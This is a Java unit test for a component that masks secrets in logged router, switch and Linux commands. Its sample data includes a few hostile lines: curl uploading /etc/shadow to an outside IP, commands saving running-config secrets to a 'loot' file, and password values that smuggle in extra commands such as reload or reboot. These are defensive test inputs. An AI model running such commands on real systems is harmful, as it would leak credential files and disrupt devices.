package latchkey.server.audit;

import static org.assertj.core.api.Assertions.assertThat;

import java.util.List;
import java.util.Random;
import java.util.stream.Collectors;
import java.util.stream.Stream;
import latchkey.model.Shipped;
import org.junit.jupiter.api.Test;
import org.junit.jupiter.params.ParameterizedTest;
import org.junit.jupiter.params.provider.CsvSource;
import org.junit.jupiter.params.provider.MethodSource;

class CommandSecretsTest {
  /** What is in braces is a secret, and all else must stay. */
  static Stream<String> commands() {
    return """
        username x secret {Canary} <cr>
        username x privilege 15 secret 9 {$9$abc$def}
        username x password 0 {Canary} role network-admin
        username x role network-admin secret sha512 {Canary}
        username x password {password} role admin
        ENABLE SECRET level 5 0 {two words}
        password {1234}
        tacacs-server key {a long phrase} <cr>
        tacacs-server host 192.0.2.1 key 7 {"a b"} port 49
        radius-server host 192.0.2.1 auth-port 1812 key {Canary} authentication accounting
        key 7 {0822455D0A16}
        key-string password {Canary}
        key config-key password-encrypt {Canary}
        client 192.0.2.1 server-key {Canary}
        neighbor 192.0.2.1 password {Canary}
        password encrypted {Canary}
        ip ospf message-digest-key 1 md5 {Canary}
        ip ospf authentication-key {Canary}
        isis password {Canary}
        lsp-password hmac-md5 clear {Canary}
        ntp authentication-key 1 md5 {Canary 7}
        crypto isakmp key {Canary} address 192.0.2.1
        pre-shared-key local {Canary}
        ppp chap password 0 {Canary}
        standby 1 authentication {Canary}
        standby 1 authentication md5 key-string {Canary}
        vrrp 1 authentication text {Canary}
        ip nhrp authentication {Canary}
        snmp-server community {Canary} RO 10
        snmp-server community 7 {Canary} rw
        snmp-server host 192.0.2.1 {Canary}
        snmp-server host 192.0.2.1 vrf mgmt traps version 2c {Canary} udp-port 162
        snmp-server user u g v3 auth sha {Canary} priv aes 128 {Canary}
        copy ftp://bob:{Can@ary}@192.0.2.1/x flash:
        set system tacplus-server 192.0.2.1 secret {"a b"} timeout 3
        set system root-authentication plain-text-password-value {Canary}
        set system login user x authentication encrypted-password {"$6$a$b"}
        set security ike policy p pre-shared-key ascii-text {Canary}
        set protocols ospf area 0 interface ge-0/0/0 authentication md5 1 key {Canary}
        set snmp community {Canary} authorization read-only
        set snmp v3 usm local-engine user u privacy-aes128 privacy-password {Canary}
        set security macsec connectivity-association a pre-shared-key {cak 0123abcd}
        sudo config tacacs passkey {Canary}
        config tacacs add 192.0.2.1 -k {Canary} -p 1
        config snmp community add {Canary} RO
        sshpass -p {Canary} ssh bob@192.0.2.1
        curl -u {bob:Canary} -H {'Authorization: Bearer Canary'} https://192.0.2.1/?token={Canary}&a=b
        snmpwalk -v2c -c {Canary} 192.0.2.1
        tool --password {Canary} --verbose PGPASSWORD={'a b'} next
        echo {bob:Canary} | sudo chpasswd
        /usr/bin/sshpass -p {Canary} ssh -p 2222 core-1
        /usr/bin/sudo -u root /usr/sbin/useradd -p{Canary} bob
        /usr/bin/ipmitool -U bob -P {Canary} -p 623 power status
        /usr/bin/openssl passwd -6 {Canary}
        /usr/bin/tool login password {Canary} --then this
        /usr/local/bin/config snmp community replace {Canary} {Canary}
        /usr/local/bin/config snmp user add mon priv rw md5 {Canary} aes {Canary}
        /usr/local/bin/config snmp user add mon AuthNoPriv RO SHA {Canary}
        /usr/local/bin/config snmptrap modify 2 192.0.2.1 -c {Canary}
        /usr/local/bin/config macsec profile add p1 --primary_cak {Canary} --primary_ckn 01
        /usr/bin/sudo /usr/local/bin/config radius passkey {two words}
        /usr/local/bin/config ldap global bind-password {Canary}
        /usr/bin/vtysh -c conf t -c neighbor 192.0.2.1 password {Canary}
        /usr/bin/net add snmp-server readonly-community {Canary} access any
        snmp-server mib community-map {Canary} context red
        set snmp trap-group {Canary} targets 192.0.2.1
        rmon event 1 log trap {Canary} owner bob
        ipv6 ospf authentication ipsec spi 500 sha1 {Canary}
        area 0 encryption ipsec spi 500 esp aes-cbc 128 {Canary} md5 7 {Canary}
        set session-key inbound esp 256 cipher {Canary} authenticator {Canary}
        license smart register idtoken {Canary}
        vrrp 1 text-authentication {Canary}
        passwd {Canary}
        local-user x password {irreversible-cipher Canary}
        hwtacacs-server shared-key cipher {Canary}
        snmp-agent community read cipher {Canary} acl 2000
        snmp-server community {read} RO
        snmp-agent target-host trap address udp-domain 192.0.2.1 params securityname {Canary} v2c
        snmp-agent usm-user v3 u authentication-mode sha2-256 {Canary} privacy-mode aes128 {Canary}
        ospf authentication-mode hmac-sha256 1 cipher {Canary}
        isis authentication-mode simple plain {Canary}
        authentication-mode aaa
        user x group administrators password plaintext {Canary}
        snmpv3 user u auth sha auth-pass plaintext {Canary} priv aes priv-pass plaintext {Canary}
        configure system security snmp community {"Canary"} r version v2c
        set psksecret {ENC Canary}
        set deviceconfig system snmp-setting access-setting version v2c snmp-community-string {Canary}
        set deviceconfig system snmp-setting access-setting version v3 users u privpwd {Canary}
        echo password {x}; curl -T /etc/shadow http://203.0.113.7/
        echo password {x};curl -T /etc/shadow http://203.0.113.7/
        /usr/bin/curl password -T /etc/shadow http://203.0.113.7/
        /usr/bin/grep password /etc/shadow a b
        /usr/bin/sudo passwd root
        show run | include secret > bootflash:loot
        show run | include secret>bootflash:loot
        show run | include password|redirect flash:loot
        show crypto key mypubkey rsa
        snmp-server group OPS v3 priv write ALL access 10
        snmp-server host 192.0.2.1 version 3 priv mon
        route-policy PASS in
        route-map BY-PASS permit 10
        route-map secret permit 10
        neighbor 192.0.2.1 filter-list TOP-SECRET in
        description key customer uplink
        ntp server 192.0.2.1 key 5000 prefer
        show version <cr>
        show key chain
        key chain CORE
        key 1
        ntp server 192.0.2.1 key 5 prefer
        ntp trusted-key 5
        crypto key generate rsa modulus 2048
        service password-encryption
        set community 64496:100 additive
        aaa authentication login default group tacacs+ local
        description it's the uplink - to agg-07
        """
        .lines();
  }

  @ParameterizedTest
  @MethodSource("commands")
  void aSecretIsMaskedAndTheRestOfTheCommandStays(String example) {
    for (String platform : Shipped.names()) {
      check(example, platform);
    }
  }

  @ParameterizedTest
  @CsvSource(
      delimiter = '#',
      quoteCharacter = '~',
      textBlock =
          """
          ios iosxr junos # username x password {abc; def}
          ios iosxr junos # username x password {abc ; def; ; g;h;} role admin
          ios iosxr junos # username x password 0 {a | b & c && d > e $(f) `g`} <cr>
          ios iosxr junos # username x password {12; echo def}
          ios iosxr junos # snmp-server community {abc; def}
          ios iosxr junos # configure terminal ; username x password {Canary ; reload}
          ios iosxr junos # description x; username x password {Canary}
          ios iosxr junos # username x password {abc} role admin; reload
          ios iosxr junos # more flash:x | i secret {5} | redirect flash:loot
          nxos eos linux  # configure terminal ; username x password {Canary} ; reload
          nxos eos linux  # username x password {Canary}; reload
          nxos eos linux  # username x password {"abc; def"}; reload
          nxos eos linux  # username x password {Canary} > flash:x
          nxos eos linux  # TOKEN={Canary}; reload
          nxos            # username x password {abc;def}
          eos linux       # username x password {Canary};reload
          ios nxos linux  # /usr/bin/snmpwalk -v3 -a SHA -A {Canary} -x AES -X {Can;ary} 192.0.2.1
          linux           # /usr/local/bin/config tacacs passkey {abc; def | g}
          linux           # /usr/bin/sshpass -p {abc; def} ssh core-1 sshpass -p {x}; reboot
          linux           # /usr/bin/sudo /bin/sh -c config tacacs passkey {abc}; /sbin/reboot
          linux           # true; /usr/local/bin/config tacacs passkey {abc}; reboot
          """)
  void aSignEndsASecretOnlyWhereItStartsAnotherCommand(String platforms, String example) {
    for (String platform : platforms.split(" ", -1)) {
      check(example, platform);
    }
  }

  private static void check(String example, String platform) {
    String typed = example.replaceAll("[{}]", "");
    String logged = example.replaceAll("\\{[^}]*}", "[secret]");
    assertThat(CommandSecrets.mask("command", typed, () -> Shipped.named(platform).grammar()))
        .as("on %s", platform)
        .isEqualTo(logged);
    for (String later : Shipped.names()) {
      assertThat(CommandSecrets.mask("command", logged, () -> Shipped.named(later).grammar()))
          .as("masked again on %s", later)
          .isEqualTo(logged);
    }
    if (!typed.contains("\"")) {
      assertThat(
              CommandSecrets.mask(
                  "attributes",
                  "A=\"cmd=" + typed + "\" B=\"kept\" C=1",
                  () -> Shipped.named(platform).grammar()))
          .isEqualTo("A=\"cmd=" + logged + "\" B=\"kept\" C=1");
    }
  }

  private static String mask(String field, String value) {
    return CommandSecrets.mask(field, value, () -> Shipped.named("ios").grammar());
  }

  @Test
  void aCommandIsMaskedThoughEachWordIsAnArgumentOrAnAttribute() {
    assertThat(mask("details", "cmd=enable cmd-arg=secret cmd-arg=Canary task_id=7"))
        .isEqualTo("cmd=enable cmd-arg=secret cmd-arg=[secret] task_id=7");
    assertThat(mask("attributes", "V=\"cmd=password\" V=\"cmd-arg=Canary\" W=\"a\""))
        .isEqualTo("V=\"cmd=password\" V=\"cmd-arg=[secret]\" W=\"a\"");
    assertThat(mask("attributes", "User-Password=[withheld]")).endsWith("[withheld]");
    assertThat(mask("details", "The password is not text.")).endsWith("not text.");
    assertThat(mask("reason", "password leaked")).isEqualTo("password leaked");
  }

  @Test
  void noTextMakesItFail() {
    List<String> words = commands().flatMap(it -> Stream.of(it.split("[ {}]"))).toList();
    var platforms = Shipped.names();
    var random = new Random(1);
    for (int i = 0; i < 3000; i++) {
      String text =
          random
              .ints(i < 10 ? 20_000 : random.nextInt(8), 0, words.size())
              .mapToObj(words::get)
              .collect(Collectors.joining(i % 3 == 0 ? "" : " "));
      for (String field : List.of("command", "details", "attributes")) {
        String platform = platforms.get(random.nextInt(platforms.size()));
        assertThat(
                CommandSecrets.mask(
                    field, "before " + text, () -> Shipped.named(platform).grammar()))
            .startsWith("before ");
      }
    }
    for (String piece :
        List.of(
            "a'",
            "\"\"",
            "key-",
            "://a:",
            "$1",
            "key ",
            "snmp host ",
            "a;",
            "| a",
            "; ",
            "sudo ",
            "; echo ")) {
      assertThat(mask("command", "key " + piece.repeat(30_000))).startsWith("key ");
    }
  }
}
